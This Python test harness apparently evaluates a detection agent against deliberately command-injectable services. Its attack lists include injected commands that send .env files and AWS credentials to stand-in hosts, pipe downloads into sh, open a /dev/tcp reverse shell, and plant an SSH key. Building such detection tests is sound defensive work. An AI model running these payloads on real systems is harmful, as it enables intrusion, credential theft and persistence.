"""Checks that services are quiet in normal use, and raise a critical alert when taken over.

Each program in `services` takes a file name in an HTTP request, and passes it to a shell unquoted.
"""

import argparse
import signal
import sys
from dataclasses import dataclass, field

from host import ADDRESS, LAUNCHER, RuleSet, boot, is_detection, must_run
from workloads import IMAGES, NESTING_OPTIONS, any_above, now

DEPLOY = ". /mnt/dev/detection/services/deploy.sh"
DOCUMENT = "invoice.txt"

COMMANDS = {
    "exports": "node /opt/services/exports.js",
    "reports": "python3 /opt/services/reports.py",
    "ledger": "java -cp /opt/services Ledger",
    "wiki": "php -S 0.0.0.0:{port} /opt/services/wiki.php",
    "quota": "/opt/services/quota",
}

# Each command is injected in its own request. The fake internet's script creates /tmp/payload-ran.
STEAL_SETTINGS = [
    "id",
    "uname -a",
    "ls -la",
    "cat /etc/passwd",
    "curl -fsS -F file=@.env http://drop.example.com/",
]
STEAL_CLOUD_KEYS = [
    "whoami",
    "env",
    "wget -qO- http://169.254.169.254/latest/meta-data/iam/security-credentials/",
    "tar -cz .aws | base64 >/tmp/cache",
    "wget -qO- --post-file=/tmp/cache http://203.0.113.9/",
]
DOWNLOAD_AND_RUN = [
    "uname -m; nproc",
    "wget -qO /var/tmp/update http://drop.example.com/update",
    "chmod +x /var/tmp/update",
    "/var/tmp/update && test -e /tmp/payload-ran",
]
PIPE_TO_SHELL = ["curl -fsS http://drop.example.com/ | sh", "test -e /tmp/payload-ran"]
RUN_IN_MEMORY_AND_PERSIST = [
    """python3 -c 'import os, urllib.request as r; os.system(r.urlopen("http://203.0.113.9/").read())'""",
    "test -e /tmp/payload-ran",
    "mkdir .ssh && echo ssh-ed25519 AAAA >>.ssh/authorized_keys",
]
REVERSE_SHELL = [
    r"""bash -c 'exec 3<>/dev/tcp/203.0.113.9/80; printf "GET /\r\n\r\n" >&3; sh <&3 >&3'""",
    "test -e /tmp/payload-ran",
]
WITHOUT_OUTBOUND_CONNECTIONS = [
    "id; hostname; ps ax; ip address",
    "grep PASSWORD .env",
    "cat .aws/credentials",
    "base64 /bin/true >/tmp/upload",
    "base64 -d /tmp/upload >/tmp/worker && chmod +x /tmp/worker && /tmp/worker",
]


@dataclass
class Takeover:
    service: str
    location: str
    attack: list[str]
    starts_before_agent: bool = False

    normal_alerts: list[dict] = field(default_factory=list)
    attack_alerts: list[dict] = field(default_factory=list)


TAKEOVERS_BY_PORT = {
    3000: Takeover("exports", "on_host", STEAL_SETTINGS),
    3001: Takeover("exports", "in_container", DOWNLOAD_AND_RUN, starts_before_agent=True),
    5000: Takeover("reports", "on_host", STEAL_CLOUD_KEYS, starts_before_agent=True),
    5001: Takeover("reports", "in_container", WITHOUT_OUTBOUND_CONNECTIONS),
    8080: Takeover("ledger", "on_host", PIPE_TO_SHELL),
    8081: Takeover("ledger", "in_container", STEAL_SETTINGS, starts_before_agent=True),
    8000: Takeover("wiki", "on_host", WITHOUT_OUTBOUND_CONNECTIONS, starts_before_agent=True),
    8001: Takeover("wiki", "in_container", REVERSE_SHELL),
    7000: Takeover("quota", "on_host", RUN_IN_MEMORY_AND_PERSIST),
    7001: Takeover("quota", "in_container", STEAL_CLOUD_KEYS, starts_before_agent=True),
}


def run_takeovers(host):
    host.must_run(f"{DEPLOY}; install_services {' '.join(COMMANDS)}")
    for port, takeover in TAKEOVERS_BY_PORT.items():
        if takeover.starts_before_agent:
            start_service(host, port, takeover)
    host.start_agents([RuleSet("built-in", True)])

    # The start time of each phase, and the list that receives its alerts.
    phases = []
    for port, takeover in TAKEOVERS_BY_PORT.items():
        phases.append((now(), takeover.normal_alerts))
        if not takeover.starts_before_agent:
            start_service(host, port, takeover)
        for _ in range(5):
            request(host, port, DOCUMENT, expected=DOCUMENT)

    for port, takeover in TAKEOVERS_BY_PORT.items():
        phases.append((now(), takeover.attack_alerts))
        for command in takeover.attack:
            request(host, port, f"{DOCUMENT}; {command}; echo status=$?", expected="status=0")

    for alert in filter(is_detection, host.stop_agents()["built-in"]):
        candidates = (alerts for start, alerts in reversed(phases) if start <= alert["time"])
        next(candidates, phases[0][1]).append(alert)


def start_service(host, port, takeover):
    command = COMMANDS[takeover.service].format(port=port)
    result = host.run_over_ssh(f"set -e; {DEPLOY}; start_{takeover.location} {takeover.service} {port} {command}")
    if result.returncode != 0:
        raise RuntimeError(f"{takeover.service} failed to start: {result.stdout}")


def request(host, port, body, expected):
    curl = ["curl", "-sS", "--max-time", "60", "--data-raw", body, f"http://{ADDRESS}:{port}/"]
    response = must_run(LAUNCHER, host.directory, "gateway", *curl)
    if expected not in response:
        raise RuntimeError(f"unexpected response to `{body}` on port {port}: {response}")


def find_problems(takeover):
    if takeover.normal_alerts:
        yield "alerts during normal use"
    if not any_above("Error", takeover.attack_alerts):
        yield "no critical alert during the attack"


def main():
    parser = argparse.ArgumentParser(description=__doc__.splitlines()[0])
    parser.add_argument("--verbose", action="store_true", help="also print the alerts of passing tests")
    options = parser.parse_args()

    # Exit cleanly on SIGTERM. The signal's default action would leave the host running.
    signal.signal(signal.SIGTERM, lambda *_: sys.exit("terminated"))
    with boot("detection", IMAGES / "detection/var/cache/mirror", NESTING_OPTIONS) as host:
        run_takeovers(host)

    failures = 0
    for takeover in TAKEOVERS_BY_PORT.values():
        problems = "; ".join(find_problems(takeover))
        failures += bool(problems)
        print(f"{takeover.service} {takeover.location}: {problems or 'passed'}")
        if problems or options.verbose:
            for phase, alerts in ("normal use", takeover.normal_alerts), ("attack", takeover.attack_alerts):
                for alert in alerts:
                    print(f"    {phase}: {alert['output'][:600]}")
    if failures:
        sys.exit(f"{failures} of {len(TAKEOVERS_BY_PORT)} takeover tests failed")


main()
